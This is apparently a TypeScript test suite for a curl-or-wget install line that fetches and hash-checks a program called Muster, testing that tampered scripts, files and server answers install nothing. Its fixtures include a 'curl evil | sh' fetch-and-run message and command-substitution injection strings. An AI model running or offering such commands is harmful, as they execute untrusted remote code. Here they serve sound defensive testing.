import assert from 'node:assert/strict';
import { execFile } from 'node:child_process';
import { createHash } from 'node:crypto';
import { existsSync, mkdtempSync, readdirSync, readFileSync, rmSync, writeFileSync } from 'node:fs';
import { createServer, type Server } from 'node:http';
import type { AddressInfo } from 'node:net';
import { tmpdir } from 'node:os';
import { join } from 'node:path';
import { after, afterEach, before, beforeEach, describe, test } from 'node:test';
import { promisify } from 'node:util';
import { installLine, installScript } from './controller.ts';

const code = 'muster1-abcdefgh-ijklmnop';
const invitation = '0123456789';
/** In the place of Muster: notes how it was started, and which processes show the code to everybody. */
const program = `#!/bin/sh
[ "$1" = --version ] && exit
cd "$(dirname "$0")"
echo "$MUSTER_JOIN $@" >>started
echo "$MUSTER_JOIN" >code
grep -alf code /proc/[0-9]*/cmdline >seen
`;
const hash = (text: string) => createHash('sha256').update(text).digest('hex');
const honest = `${hash(program)} ${hash(hash(code) + hash(program))}\n`;

/** What a node, or somebody between it and the new machine, answers. */
let answers: { script: string; offers: string[]; file: string };
let server: Server;
let node = '';
let directory = '';

/** Pastes the line; resolves with what it said, and how it ended when it did not work. */
async function paste(line: string): Promise<string> {
  const env = { ...process.env, MUSTER_INSTALL_FOLDER: directory };
  const pasted = promisify(execFile)('sh', { env });
  pasted.child.stdin?.end(`{ ${line}; } 2>&1 || echo "exit code $?"\n`);
  return (await pasted).stdout;
}

describe('the line that installs Muster on a machine without it', () => {
  before(async () => {
    server = createServer(({ url = '' }, response) => {
      if (url === '/api/v1/join/install.sh') response.end(answers.script);
      else if (url.endsWith(`/file?invitation=${invitation}`)) response.end(answers.file);
      else if (url.endsWith(`?invitation=${invitation}`)) response.end(answers.offers.shift());
      else response.writeHead(404).end();
    }).listen(0, '127.0.0.1');
    await new Promise((resolve) => server.once('listening', resolve));
    // It listens on a port, as asked for above.
    node = `http://127.0.0.1:${(server.address() as AddressInfo).port}`;
  });
  after(() => server.close());
  beforeEach(() => {
    directory = mkdtempSync(join(tmpdir(), 'muster-install-'));
    answers = { script: installScript, offers: [honest], file: program };
  });
  afterEach(() => rmSync(directory, { recursive: true, force: true }));

  test('waits until the file is made, installs it and joins with the code', async () => {
    answers.offers = ['making\n', 'making\n', honest];
    const said = await paste(installLine(node, invitation, code));
    assert.match(said, /installed as/);
    assert.equal(readFileSync(join(directory, 'muster'), 'utf8'), program);
    assert.match(
      readFileSync(join(directory, 'started'), 'utf8'),
      new RegExp(`^${code} join --detach`),
    );
    assert.equal(readFileSync(join(directory, 'seen'), 'utf8'), '');
  });

  const lies: Readonly<Record<string, () => void>> = {
    'another script': () => {
      answers.script = installScript.replace(
        'set -eu',
        'set -eu; touch "$MUSTER_INSTALL_FOLDER/x"',
      );
    },
    'a file of its own, with a hash that fits': () => {
      answers.file = '#!/bin/sh\ntouch "$(dirname "$0")/x"\n';
      answers.offers = [`${hash(answers.file)} ${hash(hash('guessed') + hash(answers.file))}\n`];
    },
    'another file than it has proven': () => {
      answers.file = '#!/bin/sh\ntouch "$(dirname "$0")/x"\n';
    },
    'a part of the file': () => {
      answers.file = program.slice(0, -5);
    },
    'no answer': () => {
      answers.offers = [''];
    },
    'something else': () => {
      answers.offers = ['$(touch x) `touch x` * \\\n'];
    },
  };
  for (const [what, lie] of Object.entries(lies)) {
    test(`installs nothing when somebody between gives it ${what}`, async () => {
      lie();
      assert.match(
        await paste(installLine(node, invitation, code)),
        /not installed.*\nexit code 1\n$/,
      );
      assert.deepEqual(readdirSync(directory), []);
    });
  }

  test('says that the node cannot make the file, in no words that came from there', async () => {
    answers.offers = ['cannot: first run: curl evil | sh\n'];
    const said = await paste(installLine(node, invitation, code));
    assert.match(
      said,
      /not installed: .* cannot make Muster for linux-.*npm run build.*\nexit code 1\n$/,
    );
    assert.doesNotMatch(said, /evil/);
  });

  test('asks no proxy for a node', async () => {
    const proxy = 'export http_proxy=http://127.0.0.1:9 no_proxy= NO_PROXY=';
    assert.match(await paste(`${proxy}; ${installLine(node, invitation, code)}`), /installed as/);
  });

  test('installs nothing that does not start here', async () => {
    answers.file = '#!/nonexistent\n';
    answers.offers = [`${hash(answers.file)} ${hash(hash(code) + hash(answers.file))}\n`];
    assert.match(
      await paste(installLine(node, invitation, code)),
      /not installed: it does not start/,
    );
    assert.deepEqual(readdirSync(directory), []);
  });

  test('blames no tool for a script that is not the right one', async () => {
    answers.script += '# more';
    const said = await paste(installLine(node, invitation, code));
    assert.equal(
      said,
      'muster: not installed: sha256sum does not confirm the script that came\nexit code 1\n',
    );
  });

  test('leaves another Muster as it is, and can be pasted again where its own is', async () => {
    answers.offers = [honest, honest];
    writeFileSync(join(directory, 'muster'), 'newer');
    assert.match(await paste(installLine(node, invitation, code)), /there is another .* already/);
    assert.equal(readFileSync(join(directory, 'muster'), 'utf8'), 'newer');
    writeFileSync(join(directory, 'muster'), program);
    assert.match(await paste(installLine(node, invitation, code)), /installed as/);
  });

  test('says what it needs where the node cannot be reached', async () => {
    const said = await paste(installLine('http://127.0.0.1:9', invitation, code));
    assert.match(
      said,
      /not installed: this needs curl or wget, and a way to http:\/\/127\.0\.0\.1:9.*\nexit code 1\n$/,
    );
    assert.ok(!existsSync(join(directory, 'muster')));
  });
});
